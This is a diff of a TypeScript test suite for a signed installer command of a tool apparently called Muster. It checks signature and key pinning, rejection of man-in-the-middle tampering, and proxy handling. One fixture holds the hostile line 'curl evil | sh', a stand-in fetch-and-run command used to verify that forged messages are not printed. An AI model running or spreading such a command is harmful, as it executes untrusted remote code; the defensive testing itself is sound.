@@ -3,43 +3,56 @@
  */
 import assert from 'node:assert/strict';
 import { execFile } from 'node:child_process';
-import { createHash } from 'node:crypto';
+import { createHash, generateKeyPairSync } from 'node:crypto';
+import { once } from 'node:events';
 import { existsSync, mkdtempSync, readdirSync, readFileSync, rmSync, writeFileSync } from 'node:fs';
-import { createServer, type Server } from 'node:http';
-import type { AddressInfo } from 'node:net';
+import { createServer as createProxy } from 'node:http';
+import { createServer, type Server } from 'node:https';
+import { type AddressInfo, connect } from 'node:net';
 import { tmpdir } from 'node:os';
 import { join } from 'node:path';
 import { after, afterEach, before, beforeEach, describe, test } from 'node:test';
 import { promisify } from 'node:util';
-import { buildInstallCommand, installScript } from './controller.ts';
+import {
+  curlCommand,
+  installScript,
+  wgetCommand,
+  withProof,
+} from './controller/invitation-commands.ts';
 
-const code = 'muster1-abcdefgh-ijklmnop';
 const invitation = '0123456789';
+const token = `${invitation}${'ab'.repeat(12)}`;
+const code = `muster1-public.${token}`;
 /**
  * A stub for Muster. It records its arguments and any process whose command line exposes the join
  * code.
  */
 const program = `#!/bin/sh
-case $1 in --version | setup) exit ;; esac
+case $1 in --version | setup | down) exit ;; esac
 cd "$(dirname "$0")"
 echo "$MUSTER_JOIN $@" >>started
-echo "$MUSTER_JOIN" >code
-grep -alf code /proc/[0-9]*/cmdline >seen
+echo "\${MUSTER_JOIN#*.}" >code
+grep -alf code /proc/[0-9]*/cmdline >seen || true
 `;
 const hash = (text: string) => createHash('sha256').update(text).digest('hex');
-const validOffer = `${hash(program)} ${hash(hash(code) + hash(program))}\n`;
+const signed = (text: string, secret = token) => withProof(hash(secret), text);
+const ready = (file: string, terms = 'managed -') =>
+  `ready ${hash(file)} ${terms} muster1-public The terms.`;
+const validOffer = signed(ready(program));
 
 /** The responses of the node, or of a man in the middle. */
 let responses: { script: string; offers: string[]; file: string };
 let server: Server;
-let node = '';
+let port = 0;
+let serverKeyPem = '';
+const target = () => ({ address: `127.0.0.1:${port}`, serverKeyPem, token });
 let directory = '';
 
 /**
  * Runs the command in a shell. Resolves with its output, followed by the exit code if it failed.
  */
 async function paste(line: string): Promise<string> {
-  const env = { ...process.env, MUSTER_INSTALL_DIR: directory };
+  const env = { PATH: '/usr/bin:/bin', MUSTER_INSTALL_DIR: directory, MUSTER_HOME: directory };
   const pasted = promisify(execFile)('sh', { env });
   pasted.child.stdin?.end(`{ ${line}; } 2>&1 || echo "exit code $?"\n`);
   return (await pasted).stdout;
@@ -47,20 +60,22 @@ async function paste(line: string): Promise<string> {
 
 describe('the install command', () => {
   before(async () => {
-    server = createServer(({ url = '' }, response) => {
-      if (url.endsWith('/api/v1/join/install.sh')) response.end(responses.script);
+    const request = 'req -x509 -newkey rsa:2048 -nodes -subj /CN=node -keyout -';
+    serverKeyPem = (await promisify(execFile)('openssl', request.split(' '))).stdout;
+    server = createServer({ key: serverKeyPem, cert: serverKeyPem }, ({ url = '' }, response) => {
+      if (url === '/i') response.end(responses.script);
       else if (url.endsWith(`/file?invitation=${invitation}`)) response.end(responses.file);
       else if (url.endsWith(`?invitation=${invitation}`)) response.end(responses.offers.shift());
       else response.writeHead(404).end();
     }).listen(0, '127.0.0.1');
     await new Promise((resolve) => server.once('listening', resolve));
     // `address()` returns an `AddressInfo` for a listening TCP server.
-    node = `http://127.0.0.1:${(server.address() as AddressInfo).port}`;
+    port = (server.address() as AddressInfo).port;
   });
   after(() => server.close());
   beforeEach(() => {
     directory = mkdtempSync(join(tmpdir(), 'muster-install-'));
-    responses = { script: installScript, offers: [validOffer], file: program };
+    responses = { script: installScript(target().address), offers: [validOffer], file: program };
   });
   afterEach(() => rmSync(directory, { recursive: true, force: true }));
 
@@ -71,14 +86,14 @@ describe('the install command', () => {
     };
     for (const [name, script] of Object.entries(standIns))
       writeFileSync(join(directory, name), `#!/bin/sh\n${script}\n`, { mode: 0o755 });
-    const line = buildInstallCommand([node], invitation, code);
+    const line = curlCommand(target());
     assert.match(await paste(`PATH=${directory}:$PATH; ${line}`), /lacks SSE4.2.*\nexit code 1/);
     assert.deepEqual(responses.offers, [validOffer]);
   });
 
   test('waits for the build, installs the executable and joins with the code', async () => {
-    responses.offers = ['making\n', 'making\n', validOffer];
-    const output = await paste(buildInstallCommand([node], invitation, code));
+    responses.offers = [signed('building'), signed('building'), validOffer];
+    const output = await paste(curlCommand(target()));
     assert.match(output, /installed as/);
     assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), program);
     assert.match(
@@ -89,14 +104,12 @@ describe('the install command', () => {
   });
 
   const attacks: Readonly<Record<string, () => void>> = {
-    'a modified script': () => {
-      responses.script = installScript.replace('set -eu', 'set -eu; touch "$MUSTER_INSTALL_DIR/x"');
+    'other terms': () => {
+      responses.offers = [validOffer.replace('managed', 'lent')];
     },
     'its own executable with a matching hash': () => {
       responses.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
-      responses.offers = [
-        `${hash(responses.file)} ${hash(hash('guessed') + hash(responses.file))}\n`,
-      ];
+      responses.offers = [signed(ready(responses.file), 'guessed')];
     },
     'an executable that does not match the proof': () => {
       responses.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
@@ -114,80 +127,88 @@ describe('the install command', () => {
   for (const [what, attack] of Object.entries(attacks)) {
     test(`installs nothing when an attacker sends ${what}`, async () => {
       attack();
-      assert.match(
-        await paste(buildInstallCommand([node], invitation, code)),
-        /not installed.*\nexit code 1\n$/,
-      );
+      assert.match(await paste(curlCommand(target())), /not installed.*\nexit code 1\n$/);
       assert.deepEqual(readdirSync(directory), []);
     });
   }
 
-  test('reports a failed build without printing the unauthenticated reason', async () => {
-    responses.offers = ['cannot: first run: curl evil | sh\n'];
-    const output = await paste(buildInstallCommand([node], invitation, code));
+  test('prints the reason for a failure only if it is authentic', async () => {
+    responses.offers = [signed('error run: curl evil | sh', 'guessed'), signed('error disk full')];
+    assert.doesNotMatch(await paste(curlCommand(target())), /evil/);
+    assert.match(await paste(curlCommand(target())), /not installed: disk full\nexit code 1\n$/);
+  });
+
+  for (const [terms, commands] of [
+    ['lent -', ['join --detach --lent']],
+    ['managed anna', ['join --detach', 'login']],
+    ['user ben', ['login']],
+  ] as const) {
+    test(`the terms "${terms}" run only: ${commands.join(', ')}`, async () => {
+      responses.offers = [signed(ready(program, terms))];
+      assert.match(await paste(curlCommand(target())), /The terms\./);
+      assert.equal(
+        readFileSync(join(directory, 'started'), 'utf8').replace(' --quiet', ''),
+        commands.map((command) => `${code} ${command}\n`).join(''),
+      );
+    });
+  }
+
+  test('runs no script from a server with another key', async () => {
+    const key = generateKeyPairSync('ed25519').publicKey.export({ type: 'spki', format: 'pem' });
     assert.match(
-      output,
-      /not installed: .* cannot provide Muster for linux-.*npm run build.*\nexit code 1\n$/,
+      await paste(curlCommand({ ...target(), serverKeyPem: String(key) })),
+      /pinned.*\nexit code 1\n$/,
     );
-    assert.doesNotMatch(output, /evil/);
+    assert.deepEqual(responses.offers, [validOffer]);
   });
 
-  test('bypasses HTTP proxies when it contacts the node', async () => {
-    const proxy = 'export http_proxy=http://127.0.0.1:9 no_proxy= NO_PROXY=';
+  test('uses the proxy if the address is not reachable directly', async (t) => {
+    const proxy = createProxy().listen(0, '127.0.0.1');
+    t.after(() => proxy.close());
+    proxy.on('connect', (_, socket) => {
+      socket.on('error', () => {}).write('HTTP/1.1 200 OK\r\n\r\n');
+      socket.pipe(connect(port, '127.0.0.1').on('error', () => {})).pipe(socket);
+    });
+    await once(proxy, 'listening');
+    responses.script = installScript('127.0.0.1:9');
+    const command = curlCommand({ ...target(), address: '127.0.0.1:9' });
+    // `address()` returns an `AddressInfo` for a listening TCP server.
+    const url = `http://127.0.0.1:${(proxy.address() as AddressInfo).port}`;
     assert.match(
-      await paste(`${proxy}; ${buildInstallCommand([node], invitation, code)}`),
-      /installed as/,
+      await paste(`export https_proxy=${url}; ${command}`),
+      /installed as.*HTTPS_PROXY/s,
     );
-  });
-
-  test('tries the next address if one is unreachable', async () => {
-    const command = buildInstallCommand(['http://127.0.0.1:9', node], invitation, code);
-    assert.match(await paste(command), /installed as/);
-  });
-
-  test('uses the proxy if no address is reachable directly', async () => {
-    // The test server also responds to the absolute URLs that clients send to a proxy.
-    const command = buildInstallCommand(['http://127.0.0.1:9'], invitation, code);
-    const output = await paste(`export http_proxy=${node} no_proxy= NO_PROXY=; ${command}`);
-    assert.match(output, /installed as/);
   });
 
   test('does not install an executable that cannot run', async () => {
     responses.file = '#!/nonexistent\n';
-    responses.offers = [`${hash(responses.file)} ${hash(hash(code) + hash(responses.file))}\n`];
-    assert.match(
-      await paste(buildInstallCommand([node], invitation, code)),
-      /not installed: cannot run Muster/,
-    );
+    responses.offers = [signed(ready(responses.file))];
+    assert.match(await paste(curlCommand(target())), /not installed: cannot run Muster/);
     assert.deepEqual(readdirSync(directory), []);
   });
 
-  test('reports a script hash mismatch and no other error', async () => {
+  test('with wget, runs the script only if it is unmodified', async () => {
+    assert.match(await paste(wgetCommand(target())), /installed as/);
     responses.script += '# more';
-    const output = await paste(buildInstallCommand([node], invitation, code));
     assert.equal(
-      output,
-      'muster: not installed: the install script failed SHA-256 verification\nexit code 1\n',
+      await paste(wgetCommand(target())),
+      'muster: not installed: cannot download or verify the script\nexit code 1\n',
     );
   });
 
   test('does not overwrite a different executable, but can be rerun over the same one', async () => {
     responses.offers = [validOffer, validOffer];
     writeFileSync(join(directory, 'muster'), 'newer');
-    assert.match(
-      await paste(buildInstallCommand([node], invitation, code)),
-      /a different .* already exists/,
-    );
+    assert.match(await paste(curlCommand(target())), /a different .* already exists/);
     assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), 'newer');
     writeFileSync(join(directory, 'muster'), program);
-    assert.match(await paste(buildInstallCommand([node], invitation, code)), /installed as/);
+    assert.match(await paste(curlCommand(target())), /installed as/);
   });
 
-  test('lists its requirements when the node is unreachable', async () => {
-    const output = await paste(buildInstallCommand(['http://127.0.0.1:9'], invitation, code));
+  test('fails when the node is unreachable', async () => {
     assert.match(
-      output,
-      /not installed: this needs curl or wget and access to http:\/\/127\.0\.0\.1:9.*\nexit code 1\n$/,
+      await paste(curlCommand({ ...target(), address: '127.0.0.1:9' })),
+      /curl: .*\nexit code 1\n$/,
     );
     assert.ok(!existsSync(join(directory, 'muster')));
   });
